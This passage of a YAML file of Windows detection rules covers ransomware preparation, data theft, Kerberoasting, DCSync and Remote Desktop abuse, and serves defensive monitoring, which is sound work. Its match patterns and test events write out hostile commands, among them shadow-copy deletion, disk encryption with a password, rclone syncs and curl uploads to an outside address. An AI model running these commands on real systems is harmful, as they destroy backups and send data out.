            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\nc.exe", "CommandLine":"nc -z 192.0.2.1 80"}
        alarms: []

  - id: win-remote-control-installed
    version: 1
    title: Remote control software set up for unattended access
    description: >-
      Intruders install ordinary support tools as a second way in. Remove the tool unless your help desk uses it.
    severity: medium
    attack: [T1219.002]
    where: >-
      event.action == process_started and (process.command_line like "*anydesk*" and process.command_line like ("*--install*",
      "*--set-password*", "*--silent*") or process.command_line like "*rustdesk*" and process.command_line like ("*--password*",
      "*--silent-install*", "*--install-service*") or process.command_line like ("*meshagent*-fullinstall*", "*msiexec*IntegratorLogin=*",
      "*msiexec*ScreenConnect*/q*") or process.executable like ("*\\client32.exe", "*\\rutserv.exe", "*\\winvnc.exe") and
      process.executable like ("*\\Users\\\\*", "*\\ProgramData\\\\*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\anydesk.exe", "CommandLine":"anydesk --install C:\\a --silent"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\anydesk.exe", "CommandLine":"anydesk --version"}
        alarms: []

  - id: files-copied-to-cloud
    version: 1
    title: Files copied to cloud storage with rclone or MEGAcmd
    description: >-
      Intruders use these tools to steal data before they encrypt it. Check the destination, and add an exception if this is your backup.
    severity: medium
    attack: [T1567.002]
    where: >-
      event.action == process_started and event.dataset in (windows.security, windows.sysmon) and process.command_line like
      ("*rclone* copy *", "*rclone* sync *", "*rclone* move *", "*mega-put*", "*megaclient* put *")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4688,"Channel":"Security","SubjectUserName":"alice","CommandLine":"rclone.exe sync D: store:d"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4688,"Channel":"Security","SubjectUserName":"alice","CommandLine":"rclone.exe version"}'
        alarms: []

  - id: win-file-uploaded
    version: 1
    title: File uploaded from the command line
    description: >-
      A script or curl sent a local file to a server. Check the destination and the file, and add an exception for known transfers.
    severity: medium
    attack: [T1048, T1567]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like "*\\curl.exe" or
      labels.original_file_name like "curl.exe") and (process.command_line contains " -T " or process.command_line like
      ("*--upload-file*", "* -F *=@*", "* --data-binary @*")) or process.command_line like ("*.UploadFile(*",
      "*Invoke-WebRequest *-InFile *", "*Invoke-RestMethod *-InFile *", "*iwr  *-InFile *", "*-TransferType Upload*",
      "*certreq* -Post *"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\curl.exe", "CommandLine":"curl -T a.zip https://203.0.113.9/"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\curl.exe", "CommandLine":"curl https://www.example.org/"}
        alarms: []

  # Impact

  - id: backups-deleted
    version: 2
    title: Windows shadow copies or backups deleted
    description: >-
      Ransomware deletes shadow copies and disables recovery minutes before it encrypts the disks. Isolate the computer immediately.
    severity: critical
    attack: [T1490]
    where: >-
      event.action in (process_started, script_run, command_called) and (event.action == process_started and process.command_line like
      "*win32_shadowcopy*delete*" or process.command_line like ("*vssadmin* delete shadows*", "*vssadmin* resize shadowstorage*",
      "* delete shadows /all*", "*wmic* shadowcopy*delete*", "*wbadmin* delete *catalog*", "*wbadmin* delete *backup*",
      "*bcdedit* recoveryenabled no*", "*bcdedit* bootstatuspolicy ignoreallfailures*", "*win32_shadowcopy |*.delete(*",
      "*win32_shadowcopy|*.delete(*", "*win32_shadowcopy | Remove-*", "*win32_shadowcopy |Remove-*", "*win32_shadowcopy| Remove-*",
      "*win32_shadowcopy|Remove-*", "*win32_shadowcopy).delete(*"))
    key: [host.name]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\vssadmin.exe", "CommandLine":"vssadmin.exe Delete Shadows /All /Quiet"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"Get-CimInstance Win32_ShadowCopy | Remove-CimInstance"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\vssadmin.exe", "CommandLine":"vssadmin list shadows"}
        alarms: []

  - id: win-data-services-stopped
    version: 1
    title: Several backup, database or mail services stopped
    description: >-
      Ransomware stops the services that keep files open or could restore them. Unless this is maintenance, isolate the computer.
    severity: medium
    attack: [T1489]
    where: >-
      event.action == process_started and (process.executable like ("*\\net.exe", "*\\sc.exe") and process.command_line like ("* stop *",
      "* config *disabled*") or process.executable like "*\\taskkill.exe") and process.command_line like ("*sql*", "*veeam*", "*backup*",
      "* vss*", "*exchange*", "*oracle*", "*acronis*", "*wbengine*", "*vmms*")
    key: [host.name, user.name?]
    distinct: process.command_line
    threshold: 3
    window_seconds: 120
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\net.exe", "CommandLine":"net stop VSS"}
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\net.exe", "CommandLine":"net stop MSSQLSERVER"}
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\sc.exe", "CommandLine":"sc stop wbengine"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\net.exe", "CommandLine":"net stop MSSQLSERVER"}
        alarms: []

  - id: win-disk-wiped-or-locked
    version: 1
    title: Disk erased, locked with a password, or left without recovery
    description: >-
      The command formats a volume, encrypts it with a password of its own, or turns off recovery. Unless the computer is being rebuilt,
      isolate it immediately.
    severity: high
    attack: [T1561, T1486, T1490]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like "*\\format.com" or
      labels.original_file_name like "format.com") and process.command_line like "* /y*" or process.command_line like
      ("*Clear-Disk *-RemoveData*", "*manage-bde* -on * -pw*", "*manage-bde* -on * -password*", "*manage-bde* -forcerecovery*",
      "*reagentc* /disable*", "*Disable-ComputerRestore *") or ((process.executable like "*\\reg.exe" or labels.original_file_name like
      "reg.exe") and process.command_line like ("* add *", "* import *") or process.command_line like ("*reg add *", "*reg.exe add *",
      "*Set-ItemProperty*", "*New-ItemProperty*", "*.SetValue(*")) and process.command_line like ("*\\SystemRestore*DisableSR*",
      "*\\SystemRestore*DisableConfig*", "*EnableBDEWithNoTPM*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\manage-bde.exe", "CommandLine":"manage-bde -on D: -pw"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\manage-bde.exe", "CommandLine":"manage-bde -status"}
        alarms: []

  - id: win-accounts-removed-by-command
    version: 1
    title: Account deleted or disabled from the command line
    description: >-
      Intruders lock out administrators, or remove the accounts that they have used. Confirm the change.
    severity: low
    attack: [T1531, T1070.009]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like ("*\\net.exe", "*\\net1.exe") or
      labels.original_file_name like ("net.exe", "net1.exe")) and process.command_line like ("* user * /del*", "* user * /active:no*",
      "*group *admin* /del*") or process.command_line like ("*Remove-LocalUser *", "*(Remove-LocalUser)*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\net.exe", "CommandLine":"net user bob /delete"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\net.exe", "CommandLine":"net use Z: /delete"}
        alarms: []

  # windows-security.yaml
  - id: accounts-locked
    version: 1
    title: Multiple Windows account lockouts
    description: >-
      Several accounts were locked out within minutes, which suggests password spraying or a brute-force attack. Event 4740 identifies the
      computer from which the attempts came.
    severity: high
    attack: [T1110.003, T1531]
    where: event.action == user_locked and event.dataset == windows.security
    key: [host.name]
    distinct: destination.user.name
    threshold: 4
    window_seconds: 600
    examples:
      - lines:
          - repeat: 4
            every_seconds: 60
            line: >-
              {"@timestamp":"2026-12-01T10:00:09.123Z","event":{"code":"4740","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"task":"User Account Management","channel":"Security","computer_name":"dc-1.example","event_id":"4740","event_data":{"SubjectUserName":"DC-1$","TargetUserName":"user{n}"}}}
        alarms: [dc-1.example]
      - lines: # The same one again and again: an old password on a phone.
          - repeat: 9
            every_seconds: 60
            line: >-
              {"@timestamp":"2026-12-01T10:00:09.123Z","event":{"code":"4740","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"task":"User Account Management","channel":"Security","computer_name":"dc-1.example","event_id":"4740","event_data":{"SubjectUserName":"DC-1$","TargetUserName":"alice"}}}
        alarms: []

  - id: short-lived-account
    version: 1
    title: Windows account created and deleted within an hour
    description: >-
      Attackers delete temporary accounts to cover their tracks. Event 4720 shows who created the account. Review the logons of both
      accounts during that hour.
    severity: medium
    attack: [T1136.002, T1070]
    where: event.dataset == windows.security
    key: [destination.user.name]
    sequence:
      - where: event.action == user_added
      - where: event.action == user_removed
    window_seconds: 3600
    examples:
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:07.123Z","event":{"code":"4720","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"task":"User Account Management","channel":"Security","computer_name":"dc-1.example","event_id":"4720","event_data":{"SubjectUserName":"bob","TargetUserName":"mallory"}}}
          - >-
            {"@timestamp":"2026-12-01T10:40:07.123Z","event":{"code":"4726","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"task":"User Account Management","channel":"Security","computer_name":"dc-1.example","event_id":"4726","event_data":{"SubjectUserName":"bob","TargetUserName":"mallory"}}}
        alarms: [mallory]
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:07.123Z","event":{"code":"4720","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"task":"User Account Management","channel":"Security","computer_name":"dc-1.example","event_id":"4720","event_data":{"SubjectUserName":"bob","TargetUserName":"carol"}}}
          - >-
            {"@timestamp":"2026-12-01T10:40:07.123Z","event":{"code":"4726","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"task":"User Account Management","channel":"Security","computer_name":"dc-1.example","event_id":"4726","event_data":{"SubjectUserName":"bob","TargetUserName":"dave"}}}
        alarms: []

  - id: service-tickets-of-many-accounts
    version: 1
    title: Possible Kerberoasting
    description: >-
      One account requested Kerberos tickets for many services. The tickets can be cracked offline to recover the passwords of the service
      accounts. Rotate weak service account passwords, and investigate the computer that this account uses.
    severity: medium
    attack: [T1558.003]
    where: event.action == ticket_requested and not service.name like ("krbtgt*", "*$")
    key: [user.name]
    distinct: service.name
    threshold: 10
    window_seconds: 300
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 10
            line: >-
              {"@timestamp":"2026-12-01T10:00:09.123Z","event":{"code":"4769","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"channel":"Security","computer_name":"dc-1.example","event_id":"4769","event_data":{"TargetUserName":"alice@EXAMPLE","ServiceName":"svc-{n}","IpAddress":"::ffff:10.1.1.7","Status":"0x0"}}}
        alarms: [alice@EXAMPLE]
      - lines: # The tickets of computers.
          - repeat: 30
            line: >-
              {"@timestamp":"2026-12-01T10:00:09.123Z","event":{"code":"4769","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"channel":"Security","computer_name":"dc-1.example","event_id":"4769","event_data":{"TargetUserName":"alice@EXAMPLE","ServiceName":"SRV-{n}$","IpAddress":"::ffff:10.1.1.7","Status":"0x0"}}}
        alarms: []

  - id: directory-replicated
    version: 1
    title: Password hashes replicated by a user account (DCSync)
    description: >-
      Only domain controllers and directory synchronization need the right DS-Replication-Get-Changes-All. Otherwise all passwords of the
      domain are exposed: disable the account, and reset krbtgt twice.
    severity: critical
    attack: [T1003.006]
    where: >-
      event.dataset == windows.security and event.code == 4662 and labels.properties like "*1131f6ad-9c07-11d1-f79f-00c04fc2dcd2*" and not
      event.outcome == failure and not user.name like ("*$", "MSOL_*")
    key: [host.name, user.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4662,"Channel":"Security","SubjectUserName":"alice","Properties":"{1131f6ad-9c07-11d1-f79f-00c04fc2dcd2}"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4662,"Channel":"Security","SubjectUserName":"DC-2$","Properties":"{1131f6ad-9c07-11d1-f79f-00c04fc2dcd2}"}'
        alarms: []

  - id: suspicious-task
    version: 1
    title: Suspicious Windows scheduled task
    description: >-
      The task runs a program from a shared or temporary directory, or a hidden or encoded script. Examine the command in
      labels.task_content, and the account that registered it.
    severity: medium
    attack: [T1053.005]
    where: >-
      event.action in (task_added, task_changed) and labels.task_content like ("*\\\\Users\\\\Public\\\\*", "*\\\\Temp\\\\*",
      "*\\\\PerfLogs\\\\*", "*powershell* -enc*", "*powershell* -w hidden*", "*downloadstring*", "*mshta*")
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4698,"Channel":"Security","TaskContent":"<Command>C:\\Windows\\Temp\\a.exe</Command>"}'
        alarms: ['pc-7.example']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4698,"Channel":"Security","TaskContent":"<Command>C:\\Program Files\\Backup\\agent.exe</Command>"}'
        alarms: []

  - id: logon-with-other-credentials
    version: 1
    title: Process started with other network credentials
    description: >-
      The process keeps its local identity but uses another account on the network, as with runas /netonly and pass-the-hash tools. Check
      the account in labels.outbound_user, and where it logged on next.
    severity: medium
    attack: [T1550.002, T1134.002]
    where: >-
      event.dataset == windows.security and event.code == 4624 and labels.logon_type == 9 and (labels.logon_process like "seclogo*" or
      process.executable like ("*\\cmd.exe", "*\\powershell.exe", "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe",
      "*\\rundll32.exe", "*\\regsvr32.exe", "*\\Users\\\\*", "*\\Temp\\\\*", "*\\PerfLogs\\\\*", "*\\Windows\\Tasks\\\\*",
      "*\\$Recycle.Bin\\\\*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4624,"Channel":"Security","TargetUserName":"alice","LogonType":"9","LogonProcessName":"seclogo"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4624,"Channel":"Security","TargetUserName":"alice","LogonType":"2","LogonProcessName":"User32"}'
        alarms: []

  - id: administrator-logon-with-ntlm
    version: 1
    title: Built-in Administrator logged on over the network with NTLM
    description: >-
      This account often has the same password on many hosts, and NTLM needs only its hash. Confirm that the source is an administrator's
      computer.
    severity: low
    attack: [T1550.002, T1078]
    where: >-
      event.dataset == windows.security and event.code == 4624 and labels.logon_type == 3 and labels.method like NTLM and
      labels.target_sid like "S-1-5-21-*-500" and exists source.ip and not source.ip in (127.0.0.0/8, ::1/128)
    key: [host.name, user.name]
    close_seconds: 604800
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4624,"Channel":"Security","TargetUserName":"Administrator","TargetUserSid":"S-1-5-21-1-500","LogonType":"3","AuthenticationPackageName":"NTLM","IpAddress":"10.0.0.7"}'
        alarms: ['pc-7.example Administrator']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4624,"Channel":"Security","TargetUserName":"alice","TargetUserSid":"S-1-5-21-1-1500","LogonType":"3","AuthenticationPackageName":"NTLM","IpAddress":"10.0.0.7"}'
        alarms: []

  - id: logon-relayed-locally
    version: 1
    title: Privileged network logon from the host itself
    description: >-
      A local process authenticated as the Administrator, as SYSTEM or anonymously through the loopback interface, which is how relay
      attacks escalate privileges. Review the services and processes that started next.
    severity: medium
    attack: [T1557, T1134.001]
    where: >-
      event.dataset == windows.security and event.code == 4624 and labels.logon_type == 3 and source.ip == 127.0.0.1 and source.port > 0
      and ((labels.method like Kerberos and labels.target_sid like "S-1-5-21-*-500") or (labels.method like NTLM and labels.target_sid
      like ("S-1-5-18", "S-1-5-7", "S-1-5-21-*-500")))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4624,"Channel":"Security","TargetUserName":"Administrator","TargetUserSid":"S-1-5-21-1-500","LogonType":"3","AuthenticationPackageName":"Kerberos","IpAddress":"127.0.0.1","IpPort":"50001"}'
        alarms: ['pc-7.example Administrator']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4624,"Channel":"Security","TargetUserName":"Administrator","TargetUserSid":"S-1-5-21-1-500","LogonType":"2","IpAddress":"127.0.0.1","IpPort":"0"}'
        alarms: []

  - id: remote-desktop-tunneled
    version: 1
    title: Remote Desktop session through a tunnel
    description: >-
      The connection comes from the host itself, so a local program forwards it from elsewhere. Find the process that connected to port
      3389, and its other connections.
    severity: high
    attack: [T1572, T1021.001]
    where: >-
      (event.dataset == windows.security and ((event.code == 4624 and labels.logon_type == 10) or event.code == 4778) and source.ip in
      (127.0.0.0/8, ::1/128))
      or (event.dataset in (windows.sysmon, windows.security) and event.action == connected and (destination.port == 3389 or source.port
      == 3389) and source.ip in (127.0.0.0/8, ::1/128) and destination.ip in (127.0.0.0/8, ::1/128))
      or (event.dataset == windows.eventlog and labels.channel like "*TerminalServices-*" and event.code in (21, 25, 1149) and
      (labels.Address like ("127.*", "::1", "::%16777216") or labels.Param3 like ("127.*", "::1", "::%16777216")))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4624,"Channel":"Security","TargetUserName":"alice","LogonType":"10","IpAddress":"127.0.0.1"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":1149,"Channel":"Microsoft-Windows-TerminalServices-RemoteConnectionManager/Operational","EventTime":"2026-12-01 10:00:00","Param3":"::%16777216"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4624,"Channel":"Security","TargetUserName":"alice","LogonType":"10","IpAddress":"10.0.0.7"}'
        alarms: []

  - id: remote-desktop-from-internet
    version: 1
    title: Remote Desktop logon from a new public address
    description: >-
      Exposed Remote Desktop is a leading way in for ransomware. Confirm the logon with the user, and put the host behind a VPN or
      gateway.
    severity: medium
    attack: [T1133, T1021.001]
    where: >-
      event.dataset == windows.security and event.code == 4624 and labels.logon_type == 10 and exists source.ip and not source.ip in
      (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, 100.64.0.0/10, 127.0.0.0/8, 169.254.0.0/16, 0.0.0.0/32, fc00::/7, fe80::/10, ::1/128)
    key: [host.name]
    first_seen: source.ip
    window_seconds: 7776000
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4624,"Channel":"Security","EventTime":"2026-11-20 10:00:00","LogonType":"10","IpAddress":"192.0.2.7"}'
          - '{"Hostname":"pc-7.example","EventID":4624,"Channel":"Security","EventTime":"2026-12-01 10:00:00","LogonType":"10","IpAddress":"203.0.113.9"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4624,"Channel":"Security","EventTime":"2026-11-20 10:00:00","LogonType":"10","IpAddress":"192.0.2.7"}'
          - '{"Hostname":"pc-7.example","EventID":4624,"Channel":"Security","EventTime":"2026-12-01 10:00:00","LogonType":"10","IpAddress":"192.0.2.7"}'
        alarms: []

  - id: remote-desktop-denied
    version: 1
    title: Remote Desktop denied to a valid account
    description: >-
      The password was right, but the account may not use Remote Desktop on this host. Ask the user; an intruder may be testing where
      stolen credentials work.
    severity: low
    attack: [T1021.001, T1078]
    where: >-
      event.dataset == windows.security and event.code == 4825
      or (event.dataset == windows.security and event.code == 4625 and labels.logon_type == 10 and labels.status like "0xc000015b")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4825,"Channel":"Security"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4625,"Channel":"Security","LogonType":"10","Status":"0xc000006d"}'
        alarms: []

  - id: restricted-account-used
    version: 1
    title: Logon attempt with a disabled, expired or restricted account
    description: >-
      Someone tried an account that may not log on here or at this time. Find the source: it is either a forgotten service or someone with
      old credentials.
    severity: low
    attack: [T1078]
    where: >-
      event.dataset == windows.security and event.code in (4625, 4776) and (labels.status like ("0xc000006f", "0xc0000070", "0xc0000072",
      "0xc0000193", "0xc000015b", "0xc0000413") or labels.substatus like ("0xc000006f", "0xc0000070", "0xc0000072", "0xc0000193")) and not
      user.name like (Guest, "*$")
    key: [host.name, user.name?]
    close_seconds: 604800
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4625,"Channel":"Security","TargetUserName":"bob","Status":"0xc000006e","SubStatus":"0xc0000072"}'
        alarms: ['pc-7.example bob']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4625,"Channel":"Security","TargetUserName":"bob","Status":"0xc000006d","SubStatus":"0xc000006a"}'
        alarms: []

  - id: explicit-credentials-from-shell
    version: 1
    title: Another account's password used from a command-line tool
    description: >-
      A script or tool connected to another host with credentials other than its own. Confirm that the user in source.user.name is meant
      to know them.
    severity: low
    attack: [T1078, T1021]
    where: >-
      event.dataset == windows.security and event.code == 4648 and process.executable like ("*\\cmd.exe", "*\\powershell.exe",
      "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\rundll32.exe", "*\\regsvr32.exe", "*\\Users\\\\*",
      "*\\Temp\\\\*", "*\\PerfLogs\\\\*", "*\\Windows\\Tasks\\\\*", "*\\$Recycle.Bin\\\\*", "*\\wmic.exe", "*\\net.exe", "*\\net1.exe",
      "*\\sc.exe", "*\\schtasks.exe", "*\\winrs.exe", "*\\psexec*.exe") and not user.name same_as source.user.name and not
      destination.domain like localhost
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4648,"Channel":"Security","SubjectUserName":"alice","TargetUserName":"admin","ProcessName":"C:\\Windows\\System32\\wbem\\WMIC.exe","TargetServerName":"fs-1"}'
        alarms: ['pc-7.example admin']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4648,"Channel":"Security","SubjectUserName":"PC-7$","TargetUserName":"alice","ProcessName":"C:\\Windows\\System32\\winlogon.exe","TargetServerName":"localhost"}'
        alarms: []

  - id: many-credentials-tried
    version: 1
    title: One user tried the passwords of many accounts
    description: >-
      Password spraying from inside leaves these events on the computer that runs it. Isolate the host, and check which of the accounts
      logged on.
    severity: high
    attack: [T1110.003]
    where: event.dataset == windows.security and event.code == 4648 and not source.user.name like "*$"
    key: [host.name, source.user.name]
    distinct: user.name
    threshold: 10
    window_seconds: 600
    examples:
      - lines:
          - repeat: 10
            line: '{"Hostname":"pc-7.example","EventID":4648,"Channel":"Security","EventTime":"2026-12-01 10:00:00","SubjectUserName":"alice","TargetUserName":"user{n}"}'
        alarms: ['pc-7.example alice']
      - lines:
          - repeat: 10
            line: '{"Hostname":"pc-7.example","EventID":4648,"Channel":"Security","EventTime":"2026-12-01 10:00:00","SubjectUserName":"alice","TargetUserName":"admin"}'
        alarms: []

  - id: windows-guessing-without-address
    version: 1
    title: Windows logins failed repeatedly without a client address
    description: >-
      The attempts come from a local program, or through a service that logs the client only as text. Read the events for the process or
      address, and check whether a login succeeded.
    severity: medium
    attack: [T1110.001]
    where: >-
      (event.dataset == windows.security and event.code in (4625, 4776) and event.outcome == failure and not exists source.ip and not
      exists source.domain)
      or (event.dataset == windows.eventlog and event.code == 18456 and not exists source.ip)
      or (event.dataset == windows.eventlog and labels.channel like "OpenSSH/*" and event.code == 4 and _all like ("*Failed password*",
      "*Invalid user*"))
      or (event.dataset == windows.eventlog and labels.channel like "*RdpCoreTS*" and event.code == 140)
    key: [host.name]
    threshold: 8
    window_seconds: 300
    examples:
      - lines:
          - repeat: 8
            line: '{"Hostname":"pc-7.example","EventID":4776,"Channel":"Security","EventTime":"2026-12-01 10:00:00","TargetUserName":"alice","Status":"0xc000006a"}'
        alarms: [pc-7.example]
      - lines:
          - repeat: 8
            line: '{"Hostname":"pc-7.example","EventID":4,"Channel":"OpenSSH/Operational","EventTime":"2026-12-01 10:00:00","payload":"Failed password for alice from 192.0.2.7 port 4000 ssh2"}'
        alarms: [pc-7.example]
      - lines:
          - repeat: 8
            line: '{"Hostname":"pc-7.example","EventID":4776,"Channel":"Security","EventTime":"2026-12-01 10:00:00","TargetUserName":"alice","Status":"0x0"}'
        alarms: []

  - id: account-names-guessed
    version: 1
    title: Many unknown account names tried
    description: >-
      The domain controller reveals which names exist, and no account is locked by asking. Examine the source, and expect password
      guessing against the valid names.
    severity: medium
    attack: [T1087.002, T1110.003]
    where: event.dataset == windows.security and event.code in (4625, 4768, 4776) and labels.invalid_user == 1 and not user.name like "*$"
    key: [host.name, source.ip?]
    distinct: user.name
    threshold: 8
    window_seconds: 300
    examples:
      - lines:
          - repeat: 8
            line: '{"Hostname":"pc-7.example","EventID":4768,"Channel":"Security","EventTime":"2026-12-01 10:00:00","TargetUserName":"user{n}","Status":"0x6","IpAddress":"10.0.0.7"}'
        alarms: ['pc-7.example 10.0.0.7']
      - lines:
          - repeat: 8
            line: '{"Hostname":"pc-7.example","EventID":4768,"Channel":"Security","EventTime":"2026-12-01 10:00:00","TargetUserName":"alcie","Status":"0x6","IpAddress":"10.0.0.7"}'
        alarms: []

  - id: ticket-without-preauthentication
    version: 1
    title: Kerberos ticket issued without preauthentication (AS-REP roasting)
    description: >-
      Anyone can request this ticket and crack the account's password offline. Require preauthentication for the account, and change its
      password.
    severity: medium
    attack: [T1558.004]
    where: event.dataset == windows.security and event.code == 4768 and labels.preauthentication == 0 and event.outcome == success
    key: [user.name, source.ip?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4768,"Channel":"Security","TargetUserName":"svc-scan","PreAuthType":"0","Status":"0x0"}'
        alarms: ['svc-scan']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4768,"Channel":"Security","TargetUserName":"alice","PreAuthType":"2","Status":"0x0"}'
        alarms: []

  - id: service-ticket-with-weak-cipher
    version: 1
    title: Service ticket requested with RC4 or DES
    description: >-
      Such tickets are the easiest to crack for the password of the service account. Check the client, and enable AES for the account in
      service.name.
    severity: low
    attack: [T1558.003]
    where: >-
      event.dataset == windows.security and event.code == 4769 and labels.ticket_encryption like ("0x17", "0x18", "0x1", "0x3") and not
      service.name like ("krbtgt*", "*$") and not user.name like "*$@*"
    key: [user.name]
    close_seconds: 604800
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4769,"Channel":"Security","TargetUserName":"alice@EXAMPLE","ServiceName":"svc-sql","TicketEncryptionType":"0x17"}'
        alarms: ['alice@EXAMPLE']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4769,"Channel":"Security","TargetUserName":"alice@EXAMPLE","ServiceName":"svc-sql","TicketEncryptionType":"0x12"}'
        alarms: []

  - id: ticket-requested-with-hash
    version: 1
    title: Ticket-granting ticket requested with RC4 and unusual options
    description: >-
      Windows prefers AES and sets other options, so the client is probably a tool that has only the password's hash. Examine the source,
      and reset the password.
    severity: medium
    attack: [T1550.002, T1558]
    where: >-
      event.dataset == windows.security and event.code == 4768 and labels.ticket_encryption == 0x17 and labels.ticket_options in
      (0x40800010, 0x50800000)
    key: [user.name, source.ip?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4768,"Channel":"Security","TargetUserName":"alice","TicketEncryptionType":"0x17","TicketOptions":"0x40800010"}'
        alarms: ['alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4768,"Channel":"Security","TargetUserName":"alice","TicketEncryptionType":"0x12","TicketOptions":"0x40810010"}'
        alarms: []

  - id: ticket-forged
    version: 1
    title: Kerberos ticket that looks forged or replayed
    description: >-
      The ticket failed its integrity check, was used twice, or spells the realm as a domain controller would not. Check whether the
      account got a ticket-granting ticket before, and reset krbtgt twice if it did not.
    severity: medium
    attack: [T1558.001, T1550.003]
    where: >-
      event.dataset == windows.security and event.code == 4649
      or (event.dataset == windows.security and event.code == 4769 and (labels.status like ("0x1f", "0x22", "0x29") or
      labels.target_domain matches "^[a-z0-9.-]+$"))
    key: [user.name?, host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4769,"Channel":"Security","TargetUserName":"admin@corp.example","TargetDomainName":"corp.example","Status":"0x0"}'
        alarms: ['admin@corp.example pc-7.example']
      - lines:
